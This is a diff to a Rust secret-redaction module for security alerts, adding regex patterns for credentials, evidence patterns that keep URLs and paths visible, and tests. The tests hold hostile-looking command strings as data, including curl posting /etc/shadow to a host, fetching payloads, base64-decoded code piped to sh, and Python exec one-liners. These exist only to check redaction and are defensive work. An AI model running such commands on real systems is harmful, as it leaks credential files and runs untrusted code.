@@ -4,6 +4,9 @@
 //! it as a secret. The built-in patterns therefore mask at most one word per secret, stopping at
 //! whitespace, a quote or a shell separator. For the same reason, a secret is masked only where its
 //! context identifies it, not everywhere the same string appears.
+//!
+//! One word can still be a path, a URL or an encoded program. Recognizable [`EVIDENCE`] is kept, and
+//! a mask that hides more than a typical password shows how much it hides.
 
 use std::collections::HashSet;
 use std::ops::Range;
@@ -16,9 +19,16 @@ use crate::{Alert, FieldValue, Text};
 /// The placeholder that replaces a secret.
 pub const MASK: &str = "***";
 
+/// The mask of a longer secret shows its length. Most passwords are shorter, and their length would
+/// help to guess them.
+const SHORT_SECRET_BYTES_MAX: usize = 19;
+/// If the short secrets in a string add up to more than this, they could be the pieces of a program,
+/// so their masks show their lengths too.
+const SHORT_SECRETS_TOTAL_BYTES_MAX: usize = 4 * SHORT_SECRET_BYTES_MAX;
+
 // Any HTTP input client can send arbitrary strings. These limits keep the running time linear.
-/// The maximum number of field values to search for in an alert's output line. Only values that
-/// contain a secret count toward this limit.
+/// The maximum number of field values to search for in an alert's output line. The limit applies
+/// separately to paths and to values that contain a secret.
 const OUTPUT_SEARCHES_MAX: usize = 64;
 /// The maximum number of occurrences of one field to mask in the output.
 const OCCURRENCES_MAX: usize = 8;
@@ -29,52 +39,110 @@ const LOOKBEHIND_BYTES: usize = 256;
 /// Matches one character of a value: anything except whitespace, quotes and shell separators.
 const VALUE: &str = r#"[^\s'"`;&|<>()]"#;
 
+/// Matches a value that may also contain parentheses, but ends at a command substitution.
+const SECRET: &str = r"(?:\(|\$*[{value})&&[^$]])+\$*";
+
+/// Matches one character of a path. A comma or colon may introduce a setting, as in
+/// `dir=/srv/a,password=X`.
+const PATH: &str = r"[{value}&&[^,:?#]]";
+
+/// Matches the host, port and path of a URL.
+const LOCATION: &str = r"(?:[\w.-]+|\[[\w:.]+\])(?::\d+\b)?(?:/{path}*)?";
+
 /// Matches the name of an option, variable or header that holds a secret. The name must end with a
 /// word such as `password` or `token`, so `--password-file` and `PasswordAuthentication` don't
 /// match.
-const NAME: &str = r"(?i:[\w.-]*(?:pass(?:word|wd|phrase)|secret|token|[_.-]pass|(?:db|store)pass|_pwd|(?:[_.-]|api|access|secret)key(?:_base)?))";
+const NAME: &str = r"(?i:[\w.-]*(?:pass(?:word|wd|phrase)|secret|token|[_.-]pass|(?:db|key|ssh|store)pass|_pwd|cli_auth|(?:[_.-]|access|account|api|app|auth|license|master|private|secret)key(?:_base)?))";
 
 /// Matches the arguments between a program name and the option that takes a secret. Command lines
 /// don't preserve quoting, so an argument can contain `&` or `;`.
-const ARGUMENTS: &str = r"(?: (?:[^\n ]| [^\n&|])*?)?";
+const ARGUMENTS: &str = r"(?: (?:[^\n ]| [^\n&|])*?)??";
 
-/// The built-in secret patterns. Each has one capture group, which is the secret. `{value}`,
-/// `{name}` and `{arguments}` expand to the constants above.
+/// Matches short options and their numeric arguments.
+const FLAGS: &str = r"(?: -[a-zA-Z]+| \d+)*";
+
+/// The built-in secret patterns. Each has one capture group, which is the secret. Placeholders
+/// such as `{value}` expand to the constants above.
 const PATTERNS: &[&str] = &[
     // Variables, options, URL parameters, JSON fields and headers.
-    r#"(?:{name}|\b(?i:pass|key|session|sessionid)|\b[Pp]wd)=\\?['"]?({value}+)"#,
-    r#"(?:^|\s)-{name} +['"]?([{value}&&[^-]]{value}*)"#,
-    r#"{name}\\?['"]: ?\\?['"]({value}+)"#,
-    r"(?i:\b(?:x-[\w-]*(?:key|token|secret)|[a-z]+-token|api-?key|cookie)): ?({value}+)",
-    r"(?i:\bauthorization: ?(?:(?:apikey|basic|bearer|negotiate|token) +)?)({value}+)",
+    r#"(?:{name}|\b(?i:pass|key|session|sessionid)|\b[Pp]wd)=\\?['"]?({secret})"#,
+    r#"(?:^|\s)-{name} +['"]?([{value}(&&[^-]](?:{secret})?\$*)"#,
+    r"[?&](?i:sig|(?:x-amz-|x-goog-)?signature)=({secret})",
+    r#"{name}\\?['"]: ?\\?['"]({secret})"#,
+    r"(?i:\b(?:x-[\w-]*(?:key|token|secret)|[a-z]+-token|api-?key|cookie)): ?({secret})",
+    r"(?i:\bauthorization: ?(?:(?:apikey|basic|bearer|negotiate|token) +)?)({secret})",
     // A password in a URL. It extends to the last `@` before the path.
-    r"://[^\s/:]*:([{value}&&[^/]]+)@",
+    r"://[^\s/:]*:([{value}()&&[^/]]+)@",
     // Programs whose option names don't indicate a secret.
-    r#"\bcurl{arguments} (?:-[a-zA-Z]*[uU] ?|--(?:proxy-)?user[ =])['"]?[^\s:]*:({value}+)"#,
-    r#"\b(?:mysql[a-z]*|mariadb[a-z-]*|7z[ar]?){arguments} -p['"]?({value}+)"#,
-    r#"\bsshpass (?:-v )?-p ?['"]?({value}+)"#,
-    r#"\b(?:useradd|usermod|mongo[a-z]*|(?:docker|podman|helm registry) login){arguments} -p ['"]?({value}+)"#,
-    r#"\b(?:redis|valkey)-cli{arguments} -a ['"]?({value}+)"#,
-    r#"\bldap[a-z]+{arguments} -w ?['"]?({value}+)"#,
-    r#"\b(?:zip|unzip|sqlcmd){arguments} -P ['"]?({value}+)"#,
-    r#"\b(?:smb|rpc)client{arguments} (?:-U ?|--user=)['"]?[^\s%]*%({value}+)"#,
-    r"\baws configure set {name} ({value}+)",
-    r#" -pass(?:in|out)? ['"]?pass:({value}+)"#,
-    r#"\becho ['"]?[^\s:]+:({value}+)['"]? *\| *(?:sudo )?chpasswd"#,
-    r#"\becho ['"]?({value}+)['"]? *\| *sudo (?:-k )?-S"#,
-    r"(?i:\b(?:identified by|password) )'({value}+)",
+    r#"\b(?:curl|etcdctl){arguments} (?:-[a-zA-Z]*u ?|--user[ =])['"]?[^\s:]*:({secret})"#,
+    r#"\bcurl{arguments} (?:-[a-zA-Z]*U ?|--proxy-user[ =])['"]?[^\s:]*:({secret})"#,
+    r#"\blftp{arguments} (?:-u ?|--user[ =])['"]?[^\s,]*,({secret})"#,
+    r#"\b(?:mysql[a-z]*|mariadb[a-z-]*|7z[ar]?){arguments} -p['"]?({secret})"#,
+    r#"\bsshpass (?:-v )?-p ?['"]?({secret})"#,
+    r#"\b(?:useradd|usermod|cqlsh|rabbitmqadmin|mongo[a-z]*|(?:az|az acr|buildah|cf|docker|helm registry|nerdctl|oc|podman|skopeo) login){arguments} -p ['"]?({secret})"#,
+    r#"\b(?:redis|valkey)-cli{arguments} -a ['"]?({secret})"#,
+    r#"\bldap[a-z]+{arguments} -w ?['"]?({secret})"#,
+    r#"\b(?:zip|unzip|bcp|sqlcmd|ipmitool|mosquitto_[a-z]+){arguments} -P ?['"]?({secret})"#,
+    r#"\bsnmp(?:bulk|get|inform|set|table|trap|walk)[a-z]*{arguments} -[Ac] ?['"]?({secret})"#,
+    r#"\bsnmp(?:bulk|get|inform|set|table|trap|walk)[a-z]*{arguments} -X ?['"]?({secret})"#,
+    r#"\bopenssl (?:enc|dgst|(?:aes|des|sha)[\w-]*){arguments} -(?:[kK]|hmac) ['"]?({secret})"#,
+    r#"\b(?:sqlplus|sqlldr|expdp|impdp|rman)(?: -\w+| target)* (?:userid=)?['"]?[\w#$]+/\\?"?([{value}()&&[^@]]+)"#,
+    r#"\b(?:htpasswd|mosquitto_passwd){flags} -[[:alpha:]--n]*b[[:alpha:]--n]*{flags} {value}+ [^\s;&|<>]+ ['"]?({secret})"#,
+    r#"\bhtpasswd{flags} -\w*(?:n\w*(?: -)?b|b\w*(?: -)?n)\w*{flags} \S* ['"]?({secret})"#,
+    r#"\brabbitmqctl{arguments} (?:add_user|authenticate_user|change_password) \S+ ['"]?({secret})"#,
+    r#"\b(?:smb|rpc)client{arguments} (?:-U ?|--user=)['"]?[^\s%]*%({secret})"#,
+    r"\baws configure set {name} ({secret})",
+    r#" -pass(?:in|out|word)? ['"]?pass:({secret})"#,
+    r#"\becho ['"]?[^\s:]+:({secret})['"]? *\| *(?:sudo )?chpasswd"#,
+    r#"\becho ['"]?({secret})['"]? *\| *sudo (?:-k )?-S"#,
+    r"(?i:\b(?:identified by|password) )'({secret})",
     // GitHub, GitLab, Slack, Vault, npm, Stripe, OpenAI and Google tokens, and JSON Web Tokens.
     r"\b((?:gh[oprsu]_|github_pat_|glpat-|xox[abeprs]-|hv[bs]\.|npm_|[rs]k_live_|sk-|AIza)[A-Za-z0-9][\w-]{19,})",
     r"\b(eyJ[\w-]{8,}\.eyJ[\w-]{8,}\.[\w-]+)",
-    r"hooks\.slack\.com/services/([\w/]+)",
-    // Our member join tokens, our other generated secrets, action links and age identities. The
-    // prefixes stay visible, so that an analyst can tell what was exposed.
+    // Our member join tokens, our other generated secrets and age identities. The prefixes stay
+    // visible, so that an analyst can tell what was exposed.
     r"tiercel-join-([\w-]{16,})",
     r"\.tiercel-([0-9a-f]{16,})",
-    r"://{value}+/actions/([\w-]{64,})",
     r"AGE-SECRET-KEY-((?:PQ-)?1[0-9A-Z]{16,})",
     // Operators choose their own preloaded join tokens, so only the command identifies those.
-    r#"\becho ['"]?({value}+)['"]? *\| *(?:sudo )?tiercel-(?:agent|aggregator) join"#,
+    r#"\becho ['"]?({secret})['"]? *\| *(?:sudo )?tiercel-(?:agent|aggregator) join"#,
+];
+
+/// Tokens that are part of a URL's path, and are masked although the path is [`EVIDENCE`]: Slack,
+/// Discord and Telegram credentials, our action links and JSON Web Tokens.
+const URL_TOKENS: &[&str] = &[
+    r#"(?:^|[\s'"=]|://)hooks\.slack\.com/services/([\w/]+)"#,
+    r"://discord(?:app)?\.com/api/webhooks/\d+/([\w-]+)",
+    r"/bot\d{5,}:([\w-]+)",
+    r"://{value}+/actions/([\w-]{64,})",
+    r"\w/(eyJ[\w-]{8,}\.eyJ[\w-]{8,}\.[\w-]+)",
+];
+
+/// Text that stays visible even where [`PATTERNS`] find a secret. The capture groups are kept.
+const EVIDENCE: &[&str] = &[
+    // A URL without its credentials and query. Database clients accept `?` and `#` in a password,
+    // and some web clients don't need a scheme.
+    r#"((?i:https?|[st]?ftps?|wss?)://)(?:[^\s/?#,;'"]*(@))?({location})"#,
+    r#"://(?:[^\s/,;'"]*(@))?({location})"#,
+    r"\s([a-z\d-]+\.[a-z\d.:-]+/[\w./-]*)",
+    r"(@[\w-]+\.[\w.:-]+/{path}*)",
+    // File paths. A leading slash isn't enough, because a Base64 secret can have one.
+    r#"(?:^|[\s'"`=;&|<>(])(@?(?:~|\.\.?|/(?:s?bin|boot|dev|etc|home|lib|mnt|opt|proc|root|run|srv|sys|tmp|usr|var))/{path}*|/[\w./-]*=[\w./]{path}*)"#,
+    r#"-key[ ='"]+(/{path}+)"#,
+    r"(/\.\./{path}*)",
+    // Function calls.
+    r#"\b((?:[a-z_]\w*\.[\w.]+|__import__|eval|exec|open|require|system)\((?:[\w.($]*['")])+)"#,
+    // Options of `find` that look like `mysql -pPASSWORD`.
+    r" (-p(?:ath|erm|rint[0f]?|rune))(?:\s|$)",
+    // An alert is redacted twice if an agent posts it to the HTTP input.
+    r"(\*\*\*\[\d+-bytes\])",
+];
+
+/// Code that runs the content of variables. The capture groups contain their names.
+const EXECUTED_VARIABLES: &[&str] = &[
+    r"\b(?:eval|exec|system)\(([\w.()+$]+)",
+    r#"(?:\beval |sh -c |; ?|[&|] )"?(\$[\w${}]+)"#,
+    r#"\becho "?(\$[\w${}]+)"? ?\|(?: ?(?:base64|xxd) [\w -]+\|)? ?(?:ba|da)?sh\b"#,
 ];
 
 /// The built-in patterns. They're compiled on the first alert, so an idle agent doesn't pay for
@@ -82,32 +150,67 @@ const PATTERNS: &[&str] = &[
 static BUILTIN: LazyLock<BuiltinPatterns> = LazyLock::new(BuiltinPatterns::compile);
 
 struct BuiltinPatterns {
-    /// The union of all patterns. Most strings contain no secrets and need only this search.
+    /// The union of `patterns` and `url_tokens`. Most strings contain no secrets and need only this
+    /// search.
     any: Regex,
     patterns: Vec<Regex>,
+    url_tokens: Vec<Regex>,
+    evidence: Regex,
+    executed_variables: Regex,
     /// [`NAME`], anchored at both ends.
     name: Regex,
 }
 
 impl BuiltinPatterns {
     fn compile() -> Self {
-        let expand = |template: &&str| {
-            template
+        let compile = |template: &str| {
+            let pattern = template
+                .replace("{secret}", SECRET)
+                .replace("{location}", LOCATION)
+                .replace("{path}", PATH)
                 .replace("{value}", VALUE)
                 .replace("{name}", NAME)
                 .replace("{arguments}", ARGUMENTS)
-        };
-        let compile = |pattern: &String| {
-            let regex = RegexBuilder::new(pattern).unicode(false).build();
+                .replace("{flags}", FLAGS);
+            let regex = RegexBuilder::new(&pattern).unicode(false).build();
             regex.expect("the built-in patterns are valid")
         };
 
-        let patterns = Vec::from_iter(PATTERNS.iter().map(expand));
         Self {
-            any: compile(&patterns.join("|")),
-            patterns: patterns.iter().map(compile).collect(),
-            name: compile(&format!("^{NAME}$")),
+            any: compile(&[PATTERNS, URL_TOKENS].concat().join("|")),
+            patterns: PATTERNS.iter().copied().map(compile).collect(),
+            url_tokens: URL_TOKENS.iter().copied().map(compile).collect(),
+            evidence: compile(&EVIDENCE.join("|")),
+            executed_variables: compile(&EXECUTED_VARIABLES.join("|")),
+            name: compile("^{name}$"),
         }
+    }
+
+    fn find(&self, text: &str) -> Vec<Range<usize>> {
+        if !self.any.is_match(text.as_bytes()) {
+            return Vec::new();
+        }
+
+        let evidence = captured_ranges(&self.evidence, text);
+        let executed: HashSet<&str> = captured_ranges(&self.executed_variables, text)
+            .into_iter()
+            .flat_map(|code| identifiers(&text[code]))
+            .collect();
+
+        let mut secrets = Vec::new();
+        for pattern in &self.url_tokens {
+            secrets.extend(captured_ranges(pattern, text));
+        }
+        for pattern in &self.patterns {
+            for value in captured_ranges(pattern, text) {
+                let variable = assigned_variable(&text[..value.start]);
+                if !variable.is_some_and(|name| executed.contains(name)) {
+                    let secret = trim_closing_parentheses(text, truncate_at_expansion(text, value));
+                    secrets.extend(subtract(secret, &evidence));
+                }
+            }
+        }
+        secrets
     }
 }
 
@@ -153,7 +256,7 @@ impl Redactor {
         // An output format such as `secret=%ka.target.name` produces what looks like a secret, but
         // `secret` is only a field label there, so don't mask the value.
         let output = &*alert.output;
-        let mut output_secrets = self.find(output);
+        let mut output_secrets = BUILTIN.find(output);
         if !output_secrets.is_empty() {
             let field_values = string_values(&alert.fields);
             output_secrets.retain(|secret| !is_labeled_field(output, secret, &field_values));
@@ -180,6 +283,10 @@ impl Redactor {
                 }
             });
         }
+        if !output_secrets.is_empty() {
+            keep_paths(alert, &mut output_secrets);
+        }
+        output_secrets.extend(self.find_user_defined(output));
         if let Some(masked) = mask_ranges(output, output_secrets) {
             alert.output = masked.into();
         }
@@ -196,8 +303,18 @@ impl Redactor {
         mask_ranges(text, self.find(text))
     }
 
+    /// Like [`Self::mask`], for a file path or hostname. Only user-defined patterns apply, because
+    /// an attacker can choose a name that looks like a secret.
+    pub fn mask_path(&self, path: &str) -> Option<String> {
+        mask_ranges(path, self.find_user_defined(path))
+    }
+
     /// Like [`Self::find`], but also uses the field name and the alert's program names as context.
     fn find_in_field(&self, name: &str, text: &str, programs: &[Text]) -> Vec<Range<usize>> {
+        if is_path_field(name) {
+            return self.find_user_defined(text);
+        }
+
         let mut secrets = self.find(text);
         if !text.is_empty() && is_secret_field(name) {
             secrets.push(0..text.len());
@@ -218,18 +335,13 @@ impl Redactor {
 
     /// Returns the byte ranges of the secrets in `text`. The ranges are unordered and may overlap.
     fn find(&self, text: &str) -> Vec<Range<usize>> {
-        let mut secrets = Vec::new();
-        let bytes = text.as_bytes();
-        if BUILTIN.any.is_match(bytes) {
-            let matches = BUILTIN
-                .patterns
-                .iter()
-                .flat_map(|regex| regex.captures_iter(bytes));
-            let values = matches.filter_map(|captures| Some(captures.get(1)?.range()));
-            let values = values.filter(|value| !is_key_path(text, value));
-            secrets.extend(values.map(|value| truncate_at_expansion(text, value)));
-        }
+        let mut secrets = BUILTIN.find(text);
+        secrets.extend(self.find_user_defined(text));
+        secrets
+    }
 
+    fn find_user_defined(&self, text: &str) -> Vec<Range<usize>> {
+        let mut secrets = Vec::new();
         for pattern in &self.user_patterns {
             pattern.find_in(text, &mut secrets);
         }
@@ -264,18 +376,55 @@ fn visit_strings(value: &mut FieldValue, visit: &mut impl FnMut(&mut Text)) {
     }
 }
 
-/// Returns whether a value is a path passed to an option such as `--key`. Analysts need to see
-/// these paths.
-fn is_key_path(text: &str, value: &Range<usize>) -> bool {
-    let option = text[..value.start].trim_end_matches([' ', '=', '\'', '"']);
-    let is_path = ["/", "./", "../", "~/"]
-        .iter()
-        .any(|prefix| text[value.clone()].starts_with(prefix));
-    option.ends_with("-key") && is_path
+fn captured_ranges(regex: &Regex, text: &str) -> Vec<Range<usize>> {
+    let mut ranges = Vec::new();
+    // Most patterns don't match, and `captures_iter` would allocate for each of them.
+    if regex.is_match(text.as_bytes()) {
+        for captures in regex.captures_iter(text.as_bytes()) {
+            ranges.extend(captures.iter().skip(1).flatten().map(|group| group.range()));
+        }
+    }
+    ranges
 }
 
-/// Truncates a secret's range at `${`, `$IFS` or a comma inside braces. The shell can expand these
-/// into additional words, which could form a command that must remain visible.
+fn identifiers(code: &str) -> impl DoubleEndedIterator<Item = &str> {
+    code.split(|character: char| !character.is_ascii_alphanumeric() && character != '_')
+        .filter(|word| !word.is_empty())
+}
+
+/// Returns `name` if the text before a value ends with `name=`.
+fn assigned_variable(before: &str) -> Option<&str> {
+    let assignment = before.trim_end_matches(['\'', '"', '\\']);
+    identifiers(assignment.strip_suffix('=')?).next_back()
+}
+
+/// Returns the parts of `secret` outside the sorted, disjoint ranges in `kept`.
+fn subtract(mut secret: Range<usize>, kept: &[Range<usize>]) -> Vec<Range<usize>> {
+    let first = kept.partition_point(|range| range.end <= secret.start);
+    let mut parts = Vec::new();
+    for range in kept[first..]
+        .iter()
+        .take_while(|range| range.start < secret.end)
+    {
+        parts.push(secret.start..range.start);
+        secret.start = range.end;
+    }
+    parts.push(secret);
+    parts.retain(|part| !part.is_empty());
+    parts
+}
+
+/// Excludes parentheses that belong to the surrounding text, as in `(token=X)`.
+fn trim_closing_parentheses(text: &str, secret: Range<usize>) -> Range<usize> {
+    let value = &text[secret.clone()];
+    let opened = value.matches('(').count();
+    let unmatched = value.matches(')').count().saturating_sub(opened);
+    let trailing = value.len() - value.trim_end_matches(')').len();
+    secret.start..secret.end - unmatched.min(trailing)
+}
+
+/// Truncates a secret's range at `$(`, `${`, `$IFS` or a comma inside braces. The shell can expand
+/// these into additional words, which could form a command that must remain visible.
 fn truncate_at_expansion(text: &str, secret: Range<usize>) -> Range<usize> {
     let value = &text[secret.clone()];
     let word_before = text[..secret.start].bytes().rev().take(LOOKBEHIND_BYTES);
@@ -284,9 +433,37 @@ fn truncate_at_expansion(text: &str, secret: Range<usize>) -> Range<usize> {
         .any(|byte| byte == b'{');
 
     let comma = value.find(',').filter(|_| is_in_braces);
-    let ends = [value.find("${"), value.find("$IFS"), comma];
+    let with_next_byte = text.get(secret.start..=secret.end).unwrap_or(value);
+    let ends = [
+        with_next_byte.find("$("),
+        value.find("${"),
+        value.find("$IFS"),
+        comma,
+    ];
     let length = ends.into_iter().flatten().min().unwrap_or(value.len());
     secret.start..secret.start + length
+}
+
+/// Returns whether a field holds a file path, a program name or a hostname. `proc.exe` doesn't,
+/// because a process can put its entire command line there.
+fn is_path_field(field: &str) -> bool {
+    let name = field.split_once('[').map_or(field, |(name, _)| name);
+    let Some((class, attribute)) = name.split_once('.') else {
+        return false;
+    };
+    // Correlation alerts have fields such as `step1.proc.cwd`.
+    let in_step = attribute
+        .split_once('.')
+        .filter(|_| class.starts_with("step"));
+
+    match in_step.unwrap_or((class, attribute)) {
+        ("dns" | "fd" | "fdlist" | "fs" | "indicator", _) => true,
+        ("proc", "cwd" | "directory" | "script") => true,
+        ("proc" | "evt", attribute) => ["name", "path", "program"]
+            .iter()
+            .any(|suffix| attribute.ends_with(suffix)),
+        _ => false,
+    }
 }
 
 /// Returns whether a field name, such as `proc.env[DB_PASSWORD]` or `api_key`, marks the entire
@@ -312,16 +489,40 @@ fn string_values(fields: &[(Text, FieldValue)]) -> HashSet<&str> {
 
 /// Returns whether a range of the output follows `label=` and equals a field's entire value.
 fn is_labeled_field(output: &str, value: &Range<usize>, field_values: &HashSet<&str>) -> bool {
-    let Some(before) = output[..value.start].strip_suffix('=') else {
-        return false;
-    };
+    label_start(output, value.start).is_some() && field_values.contains(&output[value.clone()])
+}
+
+/// Returns the position of the `label=` that precedes a value in the output.
+fn label_start(output: &str, value_start: usize) -> Option<usize> {
+    let before = output[..value_start].strip_suffix('=')?;
+    let word = before.bytes().rev().take(LOOKBEHIND_BYTES);
+    let start = before.len() - word.take_while(|byte| !b" (".contains(byte)).count();
 
     // Don't mistake an option for a label, as in `--user deploy --password=deploy`.
-    let label = before.bytes().rev().take(LOOKBEHIND_BYTES);
-    let is_label = label
-        .take_while(|byte| !b" (".contains(byte))
-        .all(|byte| byte.is_ascii_lowercase() || byte == b'_');
-    is_label && field_values.contains(&output[value.clone()])
+    let mut label = before.as_bytes()[start..].iter();
+    label
+        .all(|byte| byte.is_ascii_lowercase() || *byte == b'_')
+        .then_some(start)
+}
+
+/// Drops the secrets that would hide a path field, or part of one, in the output line.
+fn keep_paths(alert: &Alert, secrets: &mut Vec<Range<usize>>) {
+    let fields = alert.fields.iter().filter(|(name, _)| is_path_field(name));
+    for (_, path) in fields.take(OUTPUT_SEARCHES_MAX) {
+        let FieldValue::Text(path) = path else {
+            continue;
+        };
+        for (start, _) in alert.output.match_indices(&**path).take(OCCURRENCES_MAX) {
+            let labeled_start = label_start(&alert.output, start).unwrap_or(start);
+            let end = start + path.len();
+
+            // A password can equal a program name, as in `password=postgres`.
+            secrets.retain(|secret| {
+                let is_inside = labeled_start <= secret.start && secret.end <= end;
+                !is_inside || secret.start == start
+            });
+        }
+    }
 }
 
 /// Replaces the given ranges with [`MASK`]. Returns `None` if there is nothing to replace.
@@ -331,15 +532,33 @@ fn mask_ranges(text: &str, mut secrets: Vec<Range<usize>>) -> Option<String> {
         return None;
     }
     secrets.sort_by_key(|secret| secret.start);
+    secrets.dedup_by(|next, previous| {
+        let overlaps = next.start < previous.end;
+        if overlaps {
+            previous.end = previous.end.max(next.end);
+        }
+        overlaps
+    });
+
+    let lengths = secrets.iter().map(Range::len);
+    let short_total: usize = lengths
+        .filter(|length| *length <= SHORT_SECRET_BYTES_MAX)
+        .sum();
+    let unmarked_bytes_max = if short_total > SHORT_SECRETS_TOTAL_BYTES_MAX {
+        MASK.len()
+    } else {
+        SHORT_SECRET_BYTES_MAX
+    };
 
     let mut masked = String::with_capacity(text.len());
     let mut copied_up_to = 0;
     for secret in secrets {
-        if secret.start >= copied_up_to {
-            masked.push_str(&text[copied_up_to..secret.start]);
-            masked.push_str(MASK);
+        masked.push_str(&text[copied_up_to..secret.start]);
+        masked.push_str(MASK);
+        if secret.len() > unmarked_bytes_max {
+            masked.push_str(&format!("[{}-bytes]", secret.len()));
         }
-        copied_up_to = copied_up_to.max(secret.end);
+        copied_up_to = secret.end;
     }
     masked.push_str(&text[copied_up_to..]);
     Some(masked)
@@ -394,8 +613,37 @@ mod tests {
             "sudo sh -c 'echo @@ | tiercel-aggregator join --server a:2802'",
             "sh -c echo @@ | sudo tiercel-agent join --server a:2802",
             "psql -c ALTER USER shop WITH PASSWORD '@@'",
+            "mysql -p@@ shop; mkdir -pv a",
+            "curl -u a:@@ -U b:@@ example.org",
+            "az login -u ann -p @@",
+            "ipmitool -H bmc -U admin -P @@ power status",
+            "snmpwalk -v3 -a SHA -A @@ -x AES -X @@ switch",
+            "snmpget -v2c -c @@ switch",
+            "htpasswd -b users ann @@",
+            "htpasswd -c -bB -C 10 /etc/users ann @@",
+            "htpasswd -nb ann @@ next",
+            "rabbitmqctl -n a add_user ann @@",
+            "mosquitto_pub -u ann -P @@ -t a",
+            "etcdctl --user root:@@ get a",
+            "lftp -u ann,@@ example.org",
+            "tailscale up --authkey=@@",
+            "curl https://example.org/a?sv=1&sig=@@&X-Amz-Signature=@@",
+            "openssl enc -aes256 -k @@ -in a",
+            "helm install --set url=https://example.org/a,password=@@",
+            "app jdbc:sqlserver://db;password=@@",
+            "npm config set //example.org/:_authToken=@@",
+            "sh -c key=$(TOKEN=@@ fetch)",
+            "sh -c TOKEN=@@; eval $setup; deploy $TOKEN",
         ] {
-            for secret in ["hunter2", "p4$$w0rd!#%^*_+=ä", "a@b"] {
+            for secret in [
+                "hunter2",
+                "p4$$w0rd!#%^*_+=ä",
+                "a@b",
+                "(a",
+                "a(b",
+                "a(b)",
+                "a)b$",
+            ] {
                 let text = template.replace("@@", secret);
                 assert_eq!(masked(&text), template.replace("@@", MASK));
             }
@@ -475,6 +723,66 @@ mod tests {
     }
 
     #[test]
+    fn keeps_evidence_that_is_disguised_as_a_secret() {
+        for text in [
+            "curl http://key=@192.0.2.1:81/payload",
+            "curl key=@192.0.2.1/payload",
+            "curl https://example.org/token=a/payload",
+            "curl https://sk-aaaaaaaaaaaaaaaaaaaaaaaa.example.org/",
+            "curl https://example.org/hooks.slack.com/services/payload",
+            "curl gopher://key=@host/token=a",
+            "fetch --token example.org/payload",
+            "curl -F key=@/etc/shadow example.org",
+            "env token=http://[2001:db8::1]/payload sh",
+            "sh /data/token=a/payload ./secret=b",
+            "env key=/tmp/payload sh",
+            "find /var/lib/mysql -perm -2 -print",
+            "sh -c token=$(id)",
+            "sh -c key=whoami; $key",
+            "sh -c key=aWQK; echo $key | base64 -d | sh",
+            "python3 -c a_key='7061';b_key='7373';exec(bytes.fromhex(a_key+b_key))",
+            "python3 -c key=exec(input())",
+            "python3 -c key=__import__('os').system('id')",
+        ] {
+            assert_eq!(masked(text), text);
+        }
+    }
+
+    #[test]
+    fn separates_secrets_from_adjacent_evidence() {
+        for (text, expected) in [
+            ("sqlplus -S ann/hunter2@db", "sqlplus -S ann/***@db"),
+            (
+                "https://a/bot654321:A-b/send",
+                "https://a/bot654321:***/send",
+            ),
+            (
+                "https://hooks.slack.com/services/T/B/x",
+                "https://hooks.slack.com/services/***",
+            ),
+            ("http://key=a@real/b", "http://key=***@real/b"),
+            ("http://a:b@real#@decoy", "http://a:***@real***@decoy"),
+            ("token=a$(id)", "token=***$(id)"),
+            ("app --secret /Ab+c/d==", "app --secret ***"),
+        ] {
+            assert_eq!(masked(text), expected);
+        }
+    }
+
+    #[test]
+    fn shows_the_length_of_long_values_and_of_many_short_ones() {
+        for (length, count, expected) in [
+            (19, 4, "key=*** "),
+            (20, 1, "key=***[20-bytes] "),
+            (8, 10, "key=***[8-bytes] "),
+        ] {
+            let text = masked(&format!("key={} ", "a".repeat(length)).repeat(count));
+            assert_eq!(text, expected.repeat(count));
+            assert_eq!(masked(&text), text);
+        }
+    }
+
+    #[test]
     fn custom_pattern_masks_groups_or_entire_match() {
         let patterns =
             ["pin (\\d+)", "ACME-[0-9]+", "z*"].map(|pattern| SecretPattern::new(pattern).unwrap());
@@ -530,6 +838,41 @@ mod tests {
             &*alert.output,
             "args=-p*** shop secret=shop-tls other=(token=***) env=***"
         );
+    }
+
+    #[test]
+    fn path_fields_are_kept_in_the_output() {
+        for name in [
+            "proc.cwd",
+            "proc.aexepath[2]",
+            "step1.fd.name",
+            "evt.arg.newpath",
+        ] {
+            for path in ["/a/token=/b", "/a --password b/c", "/a/mysql -pb"] {
+                let mut alert = alert_with_secrets();
+                alert.output = format!("command=a key=b --token file={path}").into();
+                alert.fields = vec![(name.into(), text(path))];
+
+                Redactor::default().redact(&mut alert);
+                assert_eq!(alert.field(name), Some(&text(path)));
+                assert_eq!(
+                    *alert.output,
+                    format!("command=a key=*** --token file={path}")
+                );
+            }
+        }
+    }
+
+    #[test]
+    fn custom_patterns_apply_to_paths() {
+        let mut alert = alert_with_secrets();
+        alert.output = "file=/token=a/ACME-7".into();
+        alert.fields = vec![("fd.name".into(), text("/token=a/ACME-7"))];
+        let user_patterns = vec![SecretPattern::new("ACME-7").unwrap()];
+
+        Redactor { user_patterns }.redact(&mut alert);
+        assert_eq!(alert.field("fd.name"), Some(&text("/token=a/***")));
+        assert_eq!(&*alert.output, "file=/token=a/***");
     }
 
     #[test]
